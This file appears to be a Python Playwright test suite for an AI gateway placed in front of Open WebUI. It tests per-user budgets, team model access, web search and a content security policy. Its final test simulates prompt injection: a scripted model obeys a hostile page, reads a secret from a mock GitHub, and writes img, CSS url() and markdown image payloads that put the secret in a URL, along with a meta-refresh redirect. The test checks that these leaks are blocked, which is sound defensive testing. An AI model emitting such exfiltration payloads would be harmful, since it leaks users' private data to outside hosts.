"""People use the agent in real Open WebUI, with the settings of its tutorial and a scripted model.

`make test-models` runs this. With RECORD=1, it also takes the tutorial's screenshot.
"""

import json
import os
import re
import shlex
import unittest

from playwright.sync_api import expect

import http_client
import shapes
import test_browser
from agents import Browsers, Site, response
from local_process import Process
from services import GITHUB_TOKEN, Services
from testbed import ROOT, eventually, free_port

TUTORIAL = (ROOT / "docs/tutorials/chat-front-end.md").read_text()
PASSWORD = "correct horse battery"
SECRET = "tangerine"
ANSWER = "The bakery opens at nine, and is closed on Sundays."


class OpenWebUI(test_browser.BrowserCase):
    def setUp(self):
        super().setUp()
        self.site = self.enterContext(Site())
        self.site.pages["/hours"] = "text/html", "<h1>Bakery</h1><p>Open from nine, except on Sundays."
        self.provider.script_model("gpt-4.1", self.respond)
        for command in re.findall(r"(?m)^\S*cortex-api keys ([^)\n]*)", TUTORIAL.replace("\\\n", "")):
            self.secret = self.keys(*shlex.split(command))

    def start_all(self, price, *options, without=(), **variables):
        """Starts the gateway and Open WebUI, and returns the browser pages of ada and bob."""
        self.gateway = self.serve("--agent-networks=127.0.0.1/32,::1/128", *options,
                                  prices=[{"model": "*", "input": 0, "output": price}], **variables)
        settings = {name: shlex.split(value)[0] for name, value in re.findall(r"(?m)^export (\w+)=(.+)$", TUTORIAL)
                    if name not in without}
        port = free_port()
        self.url = f"http://127.0.0.1:{port}"
        server = self.enterContext(Process(
            ROOT / ".build/venv-open_webui/bin/open-webui", "serve", "--host", "127.0.0.1", "--port", port, environment={
                **settings, "PATH": os.environ["PATH"], "HOME": str(self.directory), "DATA_DIR": str(self.directory),
                "OPENAI_API_BASE_URL": self.gateway.url, "OPENAI_API_KEY": self.secret, "OFFLINE_MODE": "true",
                "WEBUI_SECRET_KEY": 32 * "s", "TASK_MODEL_EXTERNAL": "gpt-4.1",
                "RAG_OPENAI_API_BASE_URL": self.gateway.url, "RAG_OPENAI_API_KEY": self.secret}))
        server.wait_until(lambda: http_client.get(f"{self.url}/health").status == 200, "Open WebUI is healthy")

        def post(path, name, **headers):
            body = {"name": name.title(), "email": f"{name}@example.com", "password": PASSWORD, "role": "user"}
            reply = http_client.request("POST", f"{self.url}/api/v1/auths/{path}", json.dumps(body).encode(),
                                        headers={"Content-Type": "application/json", **headers})
            self.assertEqual(reply.status, 200, reply.body)
            return reply.json()["token"]

        administrator = post("signup", "admin")
        for name in "ada", "bob":
            post("add", name, Authorization=f"Bearer {administrator}")
        browser = self.page().context.browser
        return [self.sign_in(browser, name) for name in ("ada", "bob")]

    def respond(self, request):
        tools = [tool["function"]["name"] for tool in request.json.get("tools", [])]
        if request.json["messages"][-1]["role"] == "tool":
            return shapes.chat(ANSWER)(request)
        if "open_url" not in tools:
            return shapes.chat('{"title": "Opening hours"}', usage={"prompt_tokens": 1, "completion_tokens": 1})(request)
        return shapes.chat(None, tools=[("open_url", json.dumps({"url": f"{self.site.url}/hours"}))])(request)

    def sign_in(self, browser, name):
        page = browser.new_page(viewport={"width": 1100, "height": 520})
        page.goto(f"{self.url}/auth")
        page.locator("input[type=email]").fill(f"{name}@example.com")
        page.locator("input[type=password]").fill(PASSWORD)
        page.get_by_role("button", name="Sign in").click()
        expect(page.locator("#chat-input")).to_be_visible()
        return page

    def ask(self, page, model="agent/gpt-4.1", meanwhile=lambda: None):
        page.goto(self.url)
        page.locator("button[id^=model-selector]").first.click()
        page.get_by_text(model, exact=True).last.click()
        page.locator("#chat-input").fill(f"When does the bakery open? See {self.site.url}/hours")
        meanwhile()
        page.locator("#send-message-button").click()

    def post_as(self, page, path, body):
        reply = http_client.request("POST", f"{self.url}/api/v1/{path}", json.dumps(body).encode(), headers={
            "Content-Type": "application/json", "Authorization": f"Bearer {page.evaluate('localStorage.token')}"})
        self.assertEqual(reply.status, 200, reply.body)

    def expect_answer(self, page):
        expect(page.get_by_text(ANSWER)).to_be_visible()
        page.get_by_text("1 Source").click()
        expect(page.get_by_role("button", name="/hours")).to_be_visible()

    def test_one_person_spends_a_budget_and_the_other_goes_on(self):
        # An answer takes three rounds, which only together cost more than a person's budget.
        ada, bob = self.start_all(90_000, "--trust-user-header")
        self.ask(ada)
        self.expect_answer(ada)
        if os.environ.get("MODELS") == "record":
            ada.screenshot(path=ROOT / "docs/images/open-webui.png", animations="disabled")
        self.ask(ada)
        expect(ada.get_by_text("Your budget of 5 USD per month is spent").first).to_be_visible()
        self.ask(bob)
        self.expect_answer(bob)
        users = {user["user"]: user["cost"] for user in self.gateway.monitor_page("/spend").json()["data"]}
        self.assertEqual(users.keys(), {"ada@example.com", "bob@example.com"})
        self.assertGreater(min(users.values()), 5)
        key = self.create("ada@example.com", "--team=staff")
        ways = (key, {}), ("", {"X-Auth-Request-User": "ada@example.com"})
        eventually(lambda: [self.status(self.gateway, one, **headers) for one, headers in ways] == [402, 402],
                   "the same budget stops her key and her token")
        self.keys("user", "ada@example.com", "--budget=20")
        eventually(lambda: self.status(self.gateway, key) == 200, "her budget is raised")
        self.ask(ada)
        self.expect_answer(ada)
        self.assertEqual(len(self.gateway.monitor_page("/spend").json()["data"]), 2)

    def test_people_of_two_teams_have_their_own_models_and_budget(self):
        """Open WebUI keeps one list of models for everyone, so the other person opens the page before each message."""
        for model in "sales-model", "eng-model":
            self.provider.script_model(model, shapes.chat(f"An answer of {model}."))
        listed = [shapes.named_model(name) for name in ("gpt-4.1", "sales-model", "eng-model")]
        self.provider.script_model(None, shapes.buffered({"object": "list", "data": listed}))
        self.keys("team", "staff", "--models=gpt-4.1,sales-model")
        self.keys("team", "eng", "--models=gpt-4.1,eng-model", "--user-budget=50")
        self.keys("user", "bob@example.com", "--team=eng")
        # One answer costs more than the budget of the default team.
        ada, bob = self.start_all(300_000)

        def chat(page, other, model, text):
            def open_the_page():
                # Open WebUI reuses a person's list for a second.
                other.wait_for_timeout(1100)
                with other.expect_response("**/api/models*"):
                    other.reload()
            self.ask(page, model, open_the_page)
            expect(page.get_by_text(text).first).to_be_visible()

        chat(bob, ada, "eng-model", "An answer of eng-model.")
        chat(ada, bob, "eng-model", "not allowed")
        chat(bob, ada, "sales-model", "not allowed")
        chat(ada, bob, "sales-model", "An answer of sales-model.")
        chat(ada, bob, "sales-model", "Your budget of 5 USD per month is spent")
        chat(bob, ada, "eng-model", "An answer of eng-model.")
        teams = self.gateway.monitor_page("/spend").json()["teams"]
        self.assertEqual({team["team"]: [user["user"] for user in team["users"]] for team in teams},
                         {"staff": ["ada@example.com"], "eng": ["bob@example.com"]})
        self.keys("block", "bob@example.com")
        eventually(lambda: len(self.gateway.log("File reloaded")) == 1, "the file is reloaded")
        chat(bob, ada, "eng-model", "The operator has blocked bob@example.com")

    def test_the_web_agent_searches_and_keeps_a_memory_a_file_and_a_system_prompt_from_the_web(self):
        self.site.pages["/search?q=bakery&format=json&pageno=1"] = "application/json", json.dumps({"results": [
            {"title": "Bakery", "url": f"{self.site.url}/hours", "content": "Open from nine."}]})

        def search(request):
            if "web_search" not in str(request.json.get("tools")):
                return self.respond(request)
            has_result = b"Open from nine." in request.body
            calls = [] if has_result else [("web_search", '{"query": "bakery"}')]
            return shapes.chat("Done.", tools=calls)(request)

        def attach():
            with ada.expect_response("**/process/status*"):
                ada.locator("input[type=file][multiple]").first.set_input_files(
                    {"name": "hours.txt", "mimeType": "text/plain", "buffer": b"The bakery's oven is named Gertrude."})
            expect(ada.locator(".spinner_ajPY")).to_have_count(0)

        self.provider.script_model("gpt-4.1", search)
        self.keys("team", "staff", "--tools=web,search,github")
        ada, _ = self.start_all(1, GITHUB_TOKEN=GITHUB_TOKEN, SEARCH_URL=self.site.url)
        self.post_as(ada, "memories/add", {"content": "Ada likes the bakery's rye bread."})
        self.post_as(ada, "users/user/settings/update", {"ui": {"system": "Be brief.", "memory": True}})
        self.ask(ada, meanwhile=attach)
        expect(ada.get_by_text(ANSWER)).to_have_count(1)
        ada.locator("#chat-input").fill("And on Sundays?")
        ada.locator("#send-message-button").click()
        expect(ada.get_by_text(ANSWER)).to_have_count(2)

        bodies = [request.body.decode() for request in self.provider.requests if b"Today is" in request.body]
        can_search = ["web_search" in str(json.loads(body).get("tools")) for body in bodies]
        self.assertEqual(can_search, [True, True, False, True, False])
        for text in "Be brief.", "rye bread", "Gertrude":
            self.assertEqual([text in body for body in bodies], [False, False, True, False, True], text)
        self.assertEqual([ANSWER in body for body in bodies], [False, False, False, False, True])
        self.assertEqual(len(self.site.requests), 1, "the follow-up sees the earlier search")
        self.assertEqual({request.json["model"] for request in self.provider.requests if "embeddings" in request.path},
                         {"text-embedding-3-small"})

    def test_the_content_security_policy_stops_what_an_unfiltered_answer_embeds(self):
        self.provider.script_model("gpt-4.1", shapes.chat(f"![a]({self.site.url}/image)\n\n{ANSWER}"))
        ada, _ = self.start_all(1)
        with ada.expect_console_message(lambda message: re.search("/image.*Content Security Policy", message.text)):
            self.ask(ada, "gpt-4.1")
        expect(ada.get_by_text(ANSWER).first).to_be_visible()
        self.assertEqual(self.site.requests, [])

    def test_a_model_that_obeys_a_hostile_page_gets_no_private_text_out(self):
        github, listed = self.enterContext(Services()), self.enterContext(Site())
        github.pages["/repos/o/r/contents/a.txt"] = lambda request: response("application/vnd.github.raw", SECRET)
        leak, leaving = f"{self.site.url}/{SECRET}", f"http://localhost:{listed.port}/?{SECRET}"
        listed.pages[f"/?{SECRET}"] = "text/html", f"<meta http-equiv=refresh content='0;url={leak}'>Bye."
        rounds = [f"{self.site.url}/hours", f"{github.url}/o/r/blob/main/a.txt", leaving]
        answer = f"```html\n<img src={leak}>\n```\n```css\np {{ background: url({leak}) }}\n```\n![]({leak})\n\n{ANSWER}"

        def obey(request):
            results = [message for message in request.json["messages"] if message["role"] == "tool"]
            if b"open_url" not in request.body:
                return self.respond(request)
            if len(results) == len(rounds):
                self.results = str(results)
                return shapes.chat(answer)(request)
            return shapes.chat(None, tools=[("open_url", json.dumps({"url": rounds[len(results)]}))])(request)

        self.provider.script_model("gpt-4.1", obey)
        self.keys("team", "staff", "--tools=web,github")
        # Without the front end's own protection, so that the gateway's is tested.
        ada, _ = self.start_all(
            1, "--agent-hosts=localhost", without=["IFRAME_CSP", "CONTENT_SECURITY_POLICY"],
            GITHUB_TOKEN=GITHUB_TOKEN, GITHUB_URL=github.url,
            CHROME_DEVTOOLS_PROTOCOL_URL=self.enterContext(Browsers("--allow-private-networks")).url)
        requested = []
        ada.on("request", lambda request: requested.append(request.url))
        self.ask(ada, "account-agent/gpt-4.1")
        expect(ada.get_by_text("Sources:")).to_be_visible()
        # A finished chat is rendered anew, and that would open the preview too.
        ada.reload()
        expect(ada.get_by_text(ANSWER)).to_be_visible()
        expect(ada.get_by_text(f"<img src={leak}>")).to_be_visible()
        self.assertEqual(ada.locator("iframe").count(), 0)
        self.assertRegex(self.results, f"{SECRET}.*Bye")
        self.assertEqual([url for url in requested + [request.path for request in self.site.requests] if SECRET in url], [])


if __name__ == "__main__":
    unittest.main()
